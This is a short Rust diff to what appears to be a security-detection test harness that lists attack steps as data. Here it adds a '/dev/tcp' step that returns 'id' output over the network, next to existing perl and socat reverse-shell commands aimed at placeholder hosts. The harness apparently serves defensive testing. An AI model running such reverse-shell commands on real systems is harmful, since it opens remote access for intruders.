@@ -3,7 +3,7 @@
 
 use crate::harness::workloads::attack_steps::{AttackStep, step};
 
-const REDIRECTED: &str = "Standard stream redirected to a network connection";
+const REDIRECTED: &str = "Standard streams redirected to a network connection";
 const STARTED: &str = "Shell started on a network connection";
 const RELAY: &str = "Relay tool started with a program to execute";
 const PIPED: &str = "Interactive shell without a terminal";
@@ -41,6 +41,11 @@ pub(super) const STEPS: &[AttackStep] = &[
         "interpreter",
         STARTED,
         "way remote 'perl < /dev/tcp/$HOST/$PORT'",
+    ),
+    step(
+        "loop",
+        STARTED,
+        r#"way remote "exec 5<> /dev/tcp/\$HOST/\$PORT; read -r line <&5; id >&5; true""#,
     ),
     step("socat", RELAY, "way remote 'socat TCP:$HOST:$PORT EXEC:sh'"),
     step(
